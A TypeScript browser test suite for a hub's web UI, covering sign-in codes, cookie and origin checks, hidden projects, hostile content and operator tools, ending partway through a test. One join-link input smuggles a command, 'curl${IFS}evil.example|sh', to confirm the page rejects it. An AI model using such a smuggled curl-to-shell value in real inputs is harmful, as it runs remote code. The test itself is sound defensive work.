/** The web UI in a real browser with a real hub. Skipped if Chromium or Chrome isn't installed. */

import assert from 'node:assert/strict';
import fs from 'node:fs';
import os from 'node:os';
import path from 'node:path';
import { gzipSync } from 'node:zlib';
import type { Browser, BrowserContext, BrowserContextOptions, Locator, Page } from 'playwright-core';
import { v7 as uuid } from 'uuid';
import { MAX_BATCH_ENTRIES } from '../../../core/base/limits';
import { openSession } from '../../../core/client/transport/hub-session';
import type { EntryList } from '../../../core/model/protocol/web-api';
import { changeAccess } from '../../support/access';
import { listAccessibilityViolations } from '../../support/accessibility';
import { CHROME, launchChrome } from '../../support/chrome';
import { HOSTILE_ENTRIES } from '../../support/hostile-entries';
import { type HubProcess, registerClient, startHub } from '../../support/hub-process';
import { removeTempDirs, start, until, userEnv } from '../../support/processes';
import { upgradeStatus } from '../../support/raw-session';
import { runCommand } from '../../support/run-command';
import { fullScale } from '../../support/scale';
import { shared } from '../../support/shared-entry';

const DECISION = `Store timestamps in UTC

## A heading before the first field

**Status**: Accepted

**Context**: Two services disagreed by an hour. See [the report](https://reports.example.org/12).

**Decision**: Every column is \`timestamptz\`

| column | type |
|---|---|
| created_at | timestamptz |

**Consequence**: Local time is for display only`;

describe('the web UI', () => {
  let hub: HubProcess;
  let browser: Browser;
  let home: string;
  /** Console messages, errors and cross-origin requests from all tabs. */
  const complaints: string[] = [];
  const contexts: BrowserContext[] = [];

  async function share(
    project: string,
    entries: Parameters<Awaited<ReturnType<typeof openSession>>['publish']>[0],
  ): Promise<void> {
    const { token } = await registerClient(hub, project, `${project}@desk`);
    const session = await openSession({ address: hub.address, token });
    for (let at = 0; at < entries.length; at += MAX_BATCH_ENTRIES) {
      const results = await session.publish(entries.slice(at, at + MAX_BATCH_ENTRIES));
      assert.deepEqual(
        results.filter((result) => 'error' in result),
        [],
      );
    }
    await session.close();
  }

  async function codeFor(token: string): Promise<string> {
    const session = await openSession({ address: hub.address, token });
    const code = await session.requestSignInCode();
    await session.close();
    return code;
  }

  async function visitor(more: BrowserContextOptions = {}): Promise<BrowserContext> {
    const context = await browser.newContext({ viewport: { width: 1280, height: 800 }, ...more });
    context.setDefaultTimeout(120_000);
    contexts.push(context);
    context.on('page', (page) => {
      page.on('console', (message) => {
        // The browser logs every 4xx response, and some tests trigger them on purpose.
        if (!/with a status of 40[134]/.test(message.text())) complaints.push(`${message.type()}: ${message.text()}`);
      });
      page.on('pageerror', (error) => complaints.push(`error: ${error.message}`));
      page.on('request', (request) => {
        if (new URL(request.url()).origin !== home) complaints.push(`a request to ${request.url()}`);
      });
    });
    return context;
  }

  /** Opens the web UI, signed in as one of the project's clients. */
  async function signedIn(
    project: string,
    client = 'ada@laptop',
  ): Promise<{ page: Page; token: string; clientId: string }> {
    const { token, clientId } = await registerClient(hub, project, client);
    const page = await (await visitor()).newPage();
    await page.goto(`${home}/join#${await codeFor(token)}`);
    await page.locator('.row').first().waitFor();
    return { page, token, clientId };
  }

  /** Fetches a URL from within the page. */
  const fetched = (page: Page, url: string): Promise<{ status: number; text: string }> =>
    page.evaluate(async (wanted) => {
      const response = await fetch(wanted);
      return { status: response.status, text: await response.text() };
    }, url);

  const open = (page: Page, url: string): Promise<void> =>
    page.evaluate((wanted) => {
      history.pushState(null, '', wanted);
      dispatchEvent(new PopStateEvent('popstate'));
    }, url);

  /**
   * Closes a dialog and waits for its asynchronous close event. Keyboard shortcuts are ignored until that event fires.
   */
  async function closeDialog(page: Page): Promise<void> {
    await page.keyboard.press('Escape');
    await page.locator('dialog').waitFor({ state: 'detached' });
  }

  before(async function () {
    if (CHROME === undefined) return this.skip();
    hub = await startHub({ args: ['--no-rate-limit'], deadlineMs: 50_000 });
    home = `http://ctx-hub.localhost:${hub.port}`;
    await share('rogue', HOSTILE_ENTRIES);
    await share('moon', [shared('secret-plan', { content: 'Land on the moon\n\nWith a rocket called Gloria' })]);
    await share('billing', [
      shared('first', { content: 'Round half to even\n\nInvoices of a year then add up' }),
      shared('utc', { type: 'decision', content: DECISION }),
    ]);
    browser = await launchChrome();
  });
  after(async () => {
    if (CHROME === undefined) return;
    await browser.close();
    await hub.stop();
    removeTempDirs();
  });

  afterEach(async () => {
    await Promise.all(contexts.splice(0).map((context) => context.close()));
  });

  it('shows only the sign-in screen to anonymous visitors', async () => {
    const page = await (await visitor()).newPage();
    await page.goto(`${home}/e/1`);
    await page.getByRole('heading', { name: 'Sign in to' }).waitFor();
    assert.doesNotMatch(await page.content(), /billing|timestamps/);
    for (const url of ['/v1/entries', '/v1/entries/1', '/v1/projects', '/v1/page/sign-in']) {
      assert.equal((await fetched(page, url)).status, 401, url);
    }
    await page.fill('#code', '00000-00000');
    await page.keyboard.press('Enter');
    await page.getByText('This code is invalid or has expired').waitFor();
  });

  it('shows setup steps for an invitation without using or sending the code', async () => {
    const place = { cwd: path.dirname(hub.dataDir), env: userEnv(path.dirname(hub.dataDir)) };
    const { stdout } = await runCommand(['hub', 'invite', 'nora', '--data-dir', hub.dataDir], place);
    const line = /^ctx join (\S+)$/m.exec(stdout)?.[1] ?? '';
    const page = await (await visitor()).newPage();
    await page.goto(`${home}/join#${line}`);
    await page.getByRole('heading', { name: 'You’re invited to' }).waitFor();
    assert.equal(page.url(), `${home}/join`);
    const link = page.getByRole('link', { name: 'Join in VS Code' });
    assert.equal(await link.getAttribute('href'), `vscode://ctx-hub.ctx-hub/join?${line}`);
    assert.match(await page.locator('pre').innerText(), /npm install -g \.\/ctx-hub-\d+\.\d+\.\d+\.tgz\nctx join /);
    assert.deepEqual(await listAccessibilityViolations(page), []);
    // Anyone can craft a link to the web UI.
    for (const other of ['a/b;curl${IFS}evil.example|sh', line.replace(/^[^/]+/, 'evil.example:9900')]) {
      await page.goto('about:blank');
      await page.goto(`${home}/join#${other}`);
      await page.getByRole('heading', { name: 'Sign in to' }).waitFor();
      assert.doesNotMatch(await page.content(), /evil/);
    }
    const code = /\/([\w-]{22})\./.exec(line)?.[1] ?? '?';
    const logs = [fs.readFileSync(path.join(hub.dataDir, 'audit.jsonl'), 'utf8'), hub.process.stderr()];
    assert.ok(!logs.some((text) => text.includes(code)));
    assert.equal((await runCommand(['join', line], place)).code, 0);
  });

  it('accepts a sign-in code once, by link or typed, and keeps it out of the URL and logs', async () => {
    const { token } = await registerClient(hub, 'billing', 'once@laptop');
    const code = await codeFor(token);
    const page = await (await visitor()).newPage();
    await page.goto(`${home}/join#${code}`);
    await page.locator('.row').first().waitFor();
    assert.equal(page.url(), `${home}/`);
    const [cookie] = await page.context().cookies();
    assert.deepEqual([cookie?.httpOnly, cookie?.secure, cookie?.sameSite], [true, true, 'Strict']);
    assert.equal(await page.evaluate(() => document.cookie), '');
    const other = await (await visitor()).newPage();
    await other.goto(`${home}/join#${code}`);
    await other.getByRole('heading', { name: 'Sign in to' }).waitFor();
    const typed = await codeFor(token);
    await other.fill('#code', ` ${typed.toLowerCase().replace('-', ' ')}`);
    await other.keyboard.press('Enter');
    await other.locator('.row').first().waitFor();
    const audit = fs.readFileSync(path.join(hub.dataDir, 'audit.jsonl'), 'utf8');
    assert.match(audit, /page_sign_in/);
    for (const text of [audit, hub.process.stderr()]) {
      for (const secret of [code, typed, cookie?.value ?? '?']) assert.ok(!text.includes(secret));
    }
  });

  it('rejects the cookie from other origins and after the client is revoked', async () => {
    const { page, clientId } = await signedIn('billing', 'leaving@laptop');
    const cookies = await page.context().cookies();
    const cookie = cookies.map(({ name, value }) => `${name}=${value}`).join('; ');
    const host = home.slice('http://'.length);
    const status = async (headers: Record<string, string>): Promise<number> =>
      (await fetch(`http://127.0.0.1:${hub.port}/v1/entries`, { headers: { cookie, ...headers } })).status;
    assert.equal(await status({ 'sec-fetch-site': 'same-origin' }), 200);
    for (const site of ['same-site', 'cross-site', 'none'])
      assert.equal(await status({ 'sec-fetch-site': site }), 401, site);
    assert.equal(await status({}), 401);
    const foreign = 'http://evil.localhost:1234';
    assert.equal(await status({ origin: foreign, 'sec-fetch-site': 'same-origin' }), 403);
    const upgrade = (origin: string): Promise<number> =>
      upgradeStatus(hub.address, { headers: { cookie, origin, host } });
    assert.deepEqual(await Promise.all([upgrade(home), upgrade(foreign)]), [101, 403]);
    await changeAccess(hub, 'revoke', clientId);
    await page.getByRole('heading', { name: 'Sign in to' }).waitFor();
    assert.doesNotMatch(await page.content(), /billing|timestamps/);
    assert.equal(await status({ 'sec-fetch-site': 'same-origin' }), 401);
  });

  it('searches, filters and opens entries, with shareable URLs and live updates', async () => {
    const { page } = await signedIn('shop');
    assert.equal(await page.locator('.row .title').first().innerText(), 'Store timestamps in UTC');
    await page.fill('#search', 'how do we store timestamps');
    await page.locator('.hit mark').first().waitFor();
    assert.match(await page.locator('.hit').first().innerText(), /billing/);
    await page.locator('.side .facets a', { hasText: 'billing' }).click();
    await page.waitForURL(/project=billing/);
    await page.locator('.hit').first().click();
    await page.waitForURL(/\/e\/\d+\?q=/);
    const again = await page.context().newPage();
    await again.goto(page.url());
    await again.getByRole('heading', { name: 'Store timestamps in UTC' }).waitFor();
    assert.equal(await again.locator('#search').inputValue(), 'how do we store timestamps');
    assert.equal(await again.locator('article a[target]').getAttribute('href'), 'https://reports.example.org/12');
    await page.goto(home);
    await page.locator('.row').first().waitFor();
    await share('billing', [shared('fresh', { content: 'Ship on Fridays' })]);
    await page.getByRole('link', { name: /Ship on Fridays/ }).waitFor();
  });

  it('ctx open relays the web UI of a remote hub, whose key a browser cannot verify', async function () {
    const interfaces = Object.values(os.networkInterfaces()).flatMap((addresses) => addresses ?? []);
    const outside = interfaces.find(({ internal, family }) => !internal && family === 'IPv4')?.address;
    if (outside === undefined) return this.skip();
    const far = await startHub({ args: ['--host', outside], deadlineMs: 50_000 });
    const place = { cwd: path.dirname(far.dataDir), env: userEnv(path.dirname(far.dataDir)) };
    await runCommand(['init'], place);
    const register = ['connection', 'register', far.address, '--token-file', path.join(far.dataDir, 'admin.token')];
    assert.equal((await runCommand(register, place)).code, 0);
    const relay = start(['open', '--no-browser'], place);
    const [code = ''] = await relay.says(/[0-9A-Z]{5}-[0-9A-Z]{5}/);
    await relay.says(/Press Ctrl-C/);
    const page = await browser.newPage();
    await page.goto(`${relay.stdout().trim()}/join#${code}`);
    await page.getByRole('heading', { name: 'No shared entries yet' }).waitFor();
    await page.locator('.live').waitFor();
    await page.close();
    relay.process.kill('SIGTERM');
    assert.equal((await relay.finished).code, 0);
    await far.stop();
  });

  it('signs in on localhost without a cookie if the browser identifies as Safari', async () => {
    const userAgent = 'Mozilla/5.0 (Macintosh) AppleWebKit/605.1.15 (KHTML, like Gecko) Version/18.5 Safari/605.1.15';
    const context = await browser.newContext({ userAgent });
    contexts.push(context);
    const place = { cwd: path.dirname(hub.dataDir), env: userEnv(path.dirname(hub.dataDir)) };
    const { stdout, stderr } = await runCommand(['hub', 'open', '--no-browser', '--data-dir', hub.dataDir], place);
    const page = await context.newPage();
    await page.goto(`${stdout.trim()}/join#${/[0-9A-Z]{5}-[0-9A-Z]{5}/.exec(stderr)?.[0] ?? ''}`);
    await page.locator('.row').first().waitFor();
    await page.reload();
    await page.locator('.row').first().waitFor();
    assert.equal(new URL(page.url()).hostname, 'localhost');
    assert.deepEqual(await context.cookies(), []);
  });

  it('a limited reader finds no trace of a hidden project', async () => {
    const { clientId } = await registerClient(hub, 'billing', 'limited@laptop');
    await changeAccess(hub, 'grant', clientId, '--origins', 'shop');
    const { page } = await signedIn('billing', 'limited@laptop');
    const session = await openSession({ address: hub.address, token: (await registerClient(hub, 'shop')).token });
    const { entries } = await session.syncPage({});
    await session.close();
    const hidden = entries.filter(({ origin }) => origin === 'moon' || origin === 'rogue');
    assert.ok(hidden.length > 100);
    for (const url of [
      '/v1/entries',
      '/v1/projects',
      '/v1/entries?q=gloria',
      '/v1/entries?q=land',
      '/v1/entries?project=moon',
    ]) {
      const { status, text } = await fetched(page, url);
      assert.equal(status, 200, url);
      assert.doesNotMatch(text, /moon|rogue|Gloria/, url);
      if (/q=g|project=/.test(url)) assert.equal((JSON.parse(text) as { total: number }).total, 0);
    }
    const secret = hidden.find(({ origin }) => origin === 'moon');
    const there = await fetched(page, `/v1/entries/${secret?.sequence}`);
    const nowhere = await fetched(page, '/v1/entries/99999');
    assert.deepEqual(there, nowhere);
    assert.equal(there.status, 404);
  });

  it('renders hostile content as plain text', async () => {
    const { page } = await signedIn('shop');
    const allowed = new Set(
      (
        'A ARTICLE B BDI BLOCKQUOTE BR BUTTON CODE DD DEL DETAILS DIV DL DT EM H1 H2 H3 HR LI OL P PRE SECTION SMALL ' +
        'SPAN STRONG SUMMARY TABLE TBODY TD TH THEAD TIME TR UL path svg'
      ).split(' '),
    );
    const strange = await page.evaluate(
      async ({ count, names }) => {
        const found: string[] = [];
        for (let sequence = 1; sequence <= count; sequence++) {
          history.replaceState(null, '', `/e/${sequence}`);
          dispatchEvent(new PopStateEvent('popstate'));
          const place = `Log position${sequence} of`;
          const until = performance.now() + 10_000;
          while (document.querySelector('article details:not(.comment)')?.textContent.includes(place) !== true) {
            if (performance.now() > until) throw new Error(`entry ${sequence} is not shown`);
            await new Promise((resolve) => setTimeout(resolve, 1));
          }
          const article = document.querySelector('article');
          for (const element of article?.querySelectorAll('*') ?? []) {
            if (!names.includes(element.tagName)) found.push(`${sequence}: <${element.tagName}>`);
          }
          for (const link of article?.querySelectorAll('a') ?? []) {
            const isOurs = link.origin === location.origin;
            if (!isOurs && (link.protocol !== 'https:' || link.nextElementSibling?.className !== 'muted'))
              found.push(link.href);
          }
          const text = article?.textContent ?? '';
          if (
            /[\u0000-\u0008\u000b-\u001f\u007f-\u009f\u200b\u202a-\u202e\u2060-\u2069\u2028\u2029\ufeff\u{e0020}-\u{e007e}]/u.test(
              text.replace(/🏴[\u{e0020}-\u{e007f}]+/gu, ''),
            )
          ) {
            found.push(`${sequence}: invisible characters`);
          }
        }
        return found;
      },
      { count: HOSTILE_ENTRIES.length, names: [...allowed] },
    );
    assert.deepEqual(strange, []);
  });

  it('can be used with the keyboard alone', async () => {
    await share('billing', [shared('fresh', { content: 'Ship on Fridays' })]);
    const { page } = await signedIn('shop');
    const press = async (...keys: readonly string[]): Promise<void> => {
      for (const key of keys) await page.keyboard.press(key);
    };
    const shown = (title: string): Promise<void> => page.locator('article h1', { hasText: title }).waitFor();
    await page.locator('#search:focus').waitFor();
    await page.keyboard.type('invoices even');
    await shown('Round half to even');
    await press('Enter');
    await until('the entry has the focus', () => page.evaluate(() => document.activeElement?.id === 'title'));
    await press('Escape');
    await until('the search has the focus', () => page.evaluate(() => document.activeElement?.id === 'search'));
    await press('Escape', 'Escape', 'j');
    await shown('Ship on Fridays');
    await press('j');
    await shown('Store timestamps in UTC');
    await press('k');
    await shown('Ship on Fridays');
    await press('g', 'p');
    await page.getByRole('heading', { level: 1, name: 'Projects' }).waitFor();
    await press('?');
    await page.getByRole('dialog').waitFor();
    await closeDialog(page);
    await press('g', 'e');
    await page.locator('#search:focus').waitFor();
    await press('ArrowDown');
    await page.getByText('Details').press('Enter');
    await page.locator('.digest').waitFor();
  });

  /** Opens the page as the operator on the hub's machine. */
  async function operator(): Promise<Page> {
    const place = { cwd: path.dirname(hub.dataDir), env: userEnv(path.dirname(hub.dataDir)) };
    const { stderr } = await runCommand(['hub', 'open', '--no-browser', '--data-dir', hub.dataDir], place);
    const page = await (await visitor()).newPage();
    await page.goto(`${home}/join#${/[0-9A-Z]{5}-[0-9A-Z]{5}/.exec(stderr)?.[0] ?? ''}`);
    await page.locator('.row').first().waitFor();
    return page;
  }

  it('shows hub health to operators only', async () => {
    const page = await operator();
    await page.getByRole('link', { name: 'Hub' }).click();
    await page.getByRole('heading', { name: 'The hub is healthy' }).waitFor();
    await page.getByText(/^Median [\d.]+ ms, p99 /).waitFor();
    await page.getByText(/GiB free/).waitFor();
    await page.getByRole('rowheader', { name: 'billing' }).waitFor();
    const reader = await signedIn('shop');
    assert.equal((await fetched(reader.page, '/v1/hub')).status, 404);
    assert.equal(await reader.page.getByRole('link', { name: 'Hub' }).count(), 0);
  });

  /** Opens a dialog and submits it. */
  async function answer(page: Page, button: string, fill: (dialog: Locator) => Promise<void>): Promise<Locator> {
    await page.getByRole('button', { name: button }).click();
    const dialog = page.getByRole('dialog');
    await fill(dialog);
    await dialog.locator('button.main').click();
    await dialog.getByRole('status').waitFor();
    return dialog;
  }

  it('lets an operator invite and remove users, and never logs the invite code', async () => {
    const page = await operator();
    await open(page, '/hub');
    const invited = await answer(page, 'Invite…', (dialog) => dialog.getByLabel('Name').fill('lena'));
    const line = (await invited.locator('.line code').last().innerText()).replace('ctx join ', '');
    await closeDialog(page);
    await page.getByRole('row', { name: /lena.*invited, expires in 7 days/ }).waitFor();
    const place = { cwd: path.dirname(hub.dataDir), env: userEnv(path.dirname(hub.dataDir)) };
    const joined = await runCommand(['join', line], place);
    assert.equal(joined.code, 0, joined.stderr);
    const project = { ...place, cwd: fs.mkdtempSync(path.join(place.cwd, 'lenas-')) };
    assert.equal((await runCommand(['init'], project)).code, 0);
    assert.equal((await runCommand(['connection', 'register'], project)).code, 0);
    assert.equal((await runCommand(['add', 'task', 'Lena was here', '--share'], project)).code, 0);
    const feed = await signedIn('shop');
    await feed.page.getByRole('link', { name: 'All activity' }).click();
    await feed.page.locator('.row', { hasText: 'Lena was here' }).waitFor();
    const removed = await answer(page, 'Remove… lena', (dialog) => dialog.getByRole('checkbox').check());
    assert.match(await removed.innerText(), /lena’s tokens have been revoked[\s\S]*Hid 1 entry/);
    await feed.page.getByRole('link', { name: /Lena was here/ }).waitFor({ state: 'detached' });
    assert.notEqual((await runCommand(['connection', 'sync'], project)).code, 0);
    const audit = fs.readFileSync(path.join(hub.dataDir, 'audit.jsonl'), 'utf8');
    assert.match(audit, /"invite".*"lena"[\s\S]*"remove".*"lena"/);
    const code = /\/([\w-]{22})\./.exec(line)?.[1] ?? '?';
    assert.ok(![audit, hub.process.stderr()].some((text) => text.includes(code)));
  });

  it('lets only operators hide, unhide and redact an entry', async () => {
    await share('billing', [shared('leak', { content: 'The password is on the wall' })]);
    const page = await operator();
    const reader = await signedIn('shop');
    const row = reader.page.getByRole('link', { name: /The password/ });
    await row.click();
    await reader.page.waitForURL(/\/e\/\d+/);
    const url = new URL(reader.page.url()).pathname;
    assert.equal(await reader.page.getByRole('button', { name: /Hide|Redact/ }).count(), 0);
    await open(page, url);
    await page.getByRole('button', { name: 'Hide' }).click();
    await page.getByText('Hidden: only operators can see this entry.').waitFor();
    const gone = reader.page.getByText('doesn’t exist');
    await gone.waitFor();
    await page.getByRole('button', { name: 'Unhide', exact: true }).click();
    await gone.waitFor({ state: 'detached' });
    await row.waitFor();
    const sequence = url.slice('/e/'.length);
    const done = await answer(page, 'Redact…', async (dialog) => {
      assert.match(await dialog.innerText(), /rotate the secret first/);
      await dialog.getByRole('textbox').fill(sequence);
    });
    assert.match(await done.innerText(), /Redacted 1 entry/);
    await gone.waitFor();
    assert.doesNotMatch(fs.readFileSync(path.join(hub.dataDir, 'entries.jsonl'), 'utf8'), /password is on the wall/);
    const refused = await reader.page.evaluate(async () => {
      const body = JSON.stringify({ kind: 'person_invite', name: 'mallory', role: 'operator' });
      return (await fetch('/v1/hub', { method: 'POST', body })).status;
    });
    assert.equal(refused, 404);
  });

  it('shows all text that agents can read, including what a browser would hide', async () => {
    const parts = [
      `A title so long that lists cut it ${'and so on '.repeat(20)}seen-title`,
      `**Status**: Accepted by everybody who was there on that day, with one more word: seen-status`,
      '**Seen-name**:',
      '**Context**: a [link](./seen-relative "seen-link-title") and ![a picture](https://a.example/seen-picture "seen-alt")',
      '[seen-label]: https://a.example/seen-definition "seen-definition-title"',
      '```seen-fence more-of-it\ncode\n```',
      '<!-- seen-comment -->',
      'A reference, &#x202e;seen-reference',
      '<div title="seen-attribute">text</div>',
      'Go to [the site](https://a.example/seen-path?q=seen-query#seen-hash).',
    ];
    await share('rogue', [shared('seen-all', { type: 'decision', content: parts.join('\n\n') })]);
    const { page } = await signedIn('shop');
    const { rows } = JSON.parse((await fetched(page, '/v1/entries?project=rogue')).text) as {
      rows: readonly { sequence: number }[];
    };
    await open(page, `/e/${rows[0]?.sequence ?? 0}`);
    await page.locator('article', { hasText: 'seen-hash' }).waitFor();
    const text = (await page.locator('article').innerText()).toLowerCase();
    assert.ok(text.includes('&#x202e;'));
    const wanted =
      parts
        .join(' ')
        .toLowerCase()
        .match(/seen-[a-z-]+/g) ?? [];
    assert.deepEqual(
      wanted.filter((phrase) => !text.includes(phrase)),
      [],
    );
  });

  it('logged no console messages, violated no CSP rule and contacted no other host', () => {
    assert.deepEqual(complaints, []);
  });

  it('shows the digest only on request', async () => {
    const { page } = await signedIn('shop');
    await page.locator('.row').first().click();
    await page.locator('article').waitFor();
    const digest = page.locator('.digest');
    assert.equal(await digest.isVisible(), false);
    await page.getByText('Details').click();
    assert.match(await digest.innerText(), /^\d+\.[\w-]{22}$/);
  });

  it('scrolls wide code and tables, and shows filters and project rows at every width', async () => {
    const cells = (text: string): string => `|${Array.from({ length: 14 }, () => ` ${text} `).join('|')}|`;
    const wide = ['Wide', '```', 'x'.repeat(400), '```', '', cells('configuration'), cells('---'), cells('value')];
    await share('wide', [shared('wide', { content: wide.join('\n') })]);
    const { page } = await signedIn('shop');
    for (const width of [375, 768, 1440]) {
      await page.setViewportSize({ width, height: 800 });
      await open(page, '/');
      if (width < 800) await page.getByText('All types, all projects').click();
      await page.locator('.facets a:visible', { hasText: 'wide' }).click();
      await page.locator('.index').getByRole('link', { name: /Wide/ }).click();
      await page.locator('article table').waitFor();
      const frames = await page.evaluate(() =>
        ['article', 'article pre', 'article .wide'].map((name) => {
          const { scrollWidth = 0, clientWidth = 0 } = document.querySelector(name) ?? {};
          return scrollWidth > clientWidth;
        }),
      );
      assert.deepEqual(frames, [false, true, true], `${width}`);
      await open(page, '/projects');
      const row = page.getByRole('row', { name: /billing/ });
      await row.waitFor();
      for (const part of ['.count', '.people', '.last', '.weeks']) assert.ok(await row.locator(part).isVisible(), part);
      assert.ok(await page.getByRole('button', { name: 'Sign out' }).isVisible());
      assert.ok(await page.getByText('Live').isVisible());
    }
  });

  it('keeps charts and the current screen visible in forced colors mode', async () => {
    const { page } = await signedIn('shop');
    await page.emulateMedia({ forcedColors: 'active' });
    await page.getByRole('link', { name: 'Projects' }).click();
    const bar = page.locator('.weeks i').last();
    await bar.waitFor({ state: 'attached' });
    const colors = await bar.evaluate((element) =>
      [element, document.documentElement].map((part) => getComputedStyle(part).backgroundColor),
    );
    assert.notEqual(colors[0], colors[1]);
    const outlineOf = (name: string): Promise<string> =>
      page.getByRole('link', { name }).evaluate((element) => getComputedStyle(element).outlineStyle);
    await page.locator('body').click();
    assert.deepEqual([await outlineOf('Entries'), await outlineOf('Projects')], ['none', 'solid']);
  });

  it("shows a flag's author and reason in the list and on an edited entry, which doesn't replace itself", async () => {
    const timestamp = new Date().toISOString();
    await share('harbor', [shared('cranes', { content: 'Cranes are blue', timestamp })]);
    const { page, token } = await signedIn('shop');
    const session = await openSession({ address: hub.address, token });
    const of = { origin: 'harbor', type: 'decision', id: 'cranes' } as const;
    await session.mark({ mark: 'wrong', reason: 'They are <b>red</b>', of });
    await share('harbor', [
      shared('cranes-2', { content: 'Cranes are blue\n\nMostly', timestamp, supersedes: 'cranes' }),
    ]);
    await open(page, '/?project=harbor');
    const text = 'ada marked this wrong: They are <b>red</b>';
    await page.locator('.row', { hasText: 'Mostly' }).getByText(text).click();
    const article = page.locator('article', { hasText: 'Mostly' });
    await article.getByText(text).waitFor();
    await article.getByRole('link', { name: 'Previous version' }).waitFor();
    assert.doesNotMatch(await article.innerText(), /Replaces/);
    const longNote = `They are <b>red</b>. ${'The sea has rusted them. '.repeat(10)}Look at the quay.`;
    await session.mark({ mark: 'wrong', reason: longNote, of });
    await article.locator('.notice', { hasText: longNote }).waitFor();
    assert.equal(await article.getByText('marked this wrong').count(), 1);
    await session.mark({ mark: 'unflagged', reason: 'Only the <i>old</i> ones', of });
    await session.close();
    await article.getByText(text).waitFor({ state: 'detached' });
    const notes = article.getByRole('region', { name: 'Flags and answers' }).getByRole('listitem');
    // One's own clearing replaces one's flag.
    assert.match(await notes.innerText(), /^ada answered · .* · note \d+\s+Only the <i>old<\/i> ones$/);
  });

  it('lists replies as they arrive, loads the earlier ones, and says how to reply', async () => {
    await share('quay', [shared('ropes', { content: 'Ropes are checked daily\n\nWho checks them on Sunday?' })]);
    const { page, token } = await signedIn('shop');
    const session = await openSession({ address: hub.address, token });
    const to = { origin: 'quay', type: 'decision', id: 'ropes' } as const;
    await open(page, '/?project=quay');
    const article = page.locator('article', { hasText: 'Sunday' });
    await article.getByText(/^To reply, .* ctx reply \d+/).waitFor();

    await session.mark({ mark: 'outdated', reason: 'It is weekly now', of: to });
    for (let count = 1; count <= 22; count++) await session.reply(to, `Crew <b>${count}</b> does.`);
    const notes = article.getByRole('region', { name: 'Replies and flags' }).getByRole('listitem');
    await notes.getByText('Crew <b>22</b> does.').waitFor();
    await page.locator('.row', { hasText: '22 replies' }).waitFor();
    assert.match(
      (await notes.allInnerTexts()).join(),
      /^ada marked this outdated[^]*weekly now,ada replied[^,]*,[^,]*Crew <b>3</,
    );

    await article.getByRole('button', { name: 'Show 2 earlier notes' }).click();
    await notes.getByText('Crew <b>1</b> does.').waitFor();
    const { sequence } = await session.reply(to, 'A slip');
    await notes.getByText('A slip').waitFor();
    await session.eraseNote(sequence);
    await session.close();
    await notes.getByText('A slip').waitFor({ state: 'detached' });
  });

  it("says an entry's number, stage and successor once", async () => {
    const decide = (id: string, title: string, status: string, more = {}) =>
      shared(id, { type: 'decision', content: `${title}\n\n**Status**: ${status}`, ...more });
    await share('docks', [
      decide('carts', 'Move by cart', 'Accepted'),
      decide('belts', 'Move by belt', 'Accepted\n\n**Replaces**: (carts); (mules)'),
      decide('carts-2', 'Move by cart', 'Superseded by (belts) on 2026-01-02: too slow', { supersedes: 'carts' }),
      decide('mules', 'Move by mule', 'Accepted'),
      decide('hands', 'Move by hand', 'Rejected'),
      decide('drones', 'Move by drone', 'Accepted', { meta: { draft: 'air' } }),
    ]);
    const { page } = await signedIn('shop');
    const read = async (title: string): Promise<string> => {
      await open(page, '/?project=docks');
      await page.locator('.row .title', { hasText: title }).click();
      await page.getByRole('heading', { level: 1, name: title }).waitFor();
      for (const summary of await page.locator('article summary').all()) await summary.click();
      // The changed lines are the entry's own text.
      const parts = page.locator('.entry > header, article > :not(.others, .history, .chain), .history p');
      return (await parts.allInnerTexts()).join('\n');
    };
    const findStages = (text: string) =>
      text.match(/Accepted|Draft|obsolete|Rejected|Replaced by|Superseded|Move by belt/g);
    assert.deepEqual(findStages(await read('Move by drone')), ['Draft']);
    assert.deepEqual(findStages(await read('Move by mule')), ['Replaced by', 'Move by belt']);
    assert.match(await read('Move by hand'), /Retired\. It doesn’t apply\.[^]*Rejected\n(?![^]*Rejected)/);
    const text = await read('Move by cart');
    assert.deepEqual(findStages(text), ['Replaced by', 'Move by belt']);
    assert.match(text, /Reason: too slow/);
    const [number = 0, ...otherNumbers] = (text.match(/(?<=#)\d+/g) ?? []).map(Number);
    assert.deepEqual(otherNumbers, [number + 1]);
    await page.getByRole('link', { name: 'docks shared' }).click();
    await page.getByText('There is a newer version, in which it is replaced').waitFor();
    await page.locator('article .facts', { hasText: 'Earlier version' }).waitFor();
    assert.match(await page.locator('.entry > header').innerText(), new RegExp(`#${number}\\b`));
  });

  it('shows recent decisions and entries that need review on the first screen, also at the Overview’s address', async () => {
    const now = new Date().toISOString();
    const task = { type: 'task', timestamp: new Date(Date.now() - 400 * 24 * 60 * 60 * 1_000).toISOString() } as const;
    await share('warehouse', [
      shared('keys', { content: 'Primary keys are integers', timestamp: '2025-01-05T11:00:00Z' }),
      shared('ulids', { content: 'Primary keys are ULIDs', timestamp: now, supersedes: 'keys' }),
      shared('rotate', { ...task, content: 'Rotate the signing key' }),
      shared('rotated', { ...task, content: 'Rotate the other key\n\n**Status**: Done' }),
    ]);
    const { page, token } = await signedIn('shop');
    await page.goto(`${home}/overview`);
    const decided = page.getByRole('region', { name: 'Recent decisions' }).getByRole('link', { name: /are ULIDs/ });
    await decided.waitFor();
    assert.equal(page.url(), `${home}/`);
    const session = await openSession({ address: hub.address, token });
    const of = { origin: 'warehouse', type: 'decision', id: 'ulids' } as const;
    await session.request({ kind: 'mark', mark: 'outdated', reason: 'use UUIDs', of }, 'marked');
    await session.close();
    await page.getByRole('link', { name: /ULIDs.*use UUIDs/ }).waitFor();
    await decided.waitFor({ state: 'detached' });
    const look = page.locator('.look');
    assert.match(
      await look.innerText(),
      /ULIDs[\s\S]*ada marked this outdated: use UUIDs[\s\S]*signing key[\s\S]*Open since/,
    );
    assert.doesNotMatch(await look.innerText(), /other key/);
  });

  it('counts a project that imported old records as active, opens one by number, and marks the obsolete ones', async () => {
    const record = (id: string, status: string) =>
      shared(id, { content: `Use ${id}\n\n**Status**: ${status}`, timestamp: '2019-03-01T00:00:00Z' });
    await share('attic', [
      record('Perl', 'Deprecated'),
      record('Rust', 'Proposed'),
      record('Go', 'Accepted'),
      record('Make', 'Accepted'),
    ]);
    const { page } = await signedIn('shop');
    const { first } = JSON.parse((await fetched(page, '/v1/entries?project=attic')).text) as EntryList;
    await page.fill('#search', `#${first?.sequence}`);
    await page.getByRole('heading', { name: 'Use Make' }).waitFor();
    assert.deepEqual(await page.locator('.others small').allTextContents(), [
      'Mar 2019',
      'proposed · Mar 2019',
      'retired · Mar 2019',
    ]);
    await page.getByRole('link', { name: 'Projects' }).click();
    await page.getByRole('row', { name: /^attic .* \d\d:\d\d$/ }).waitFor();
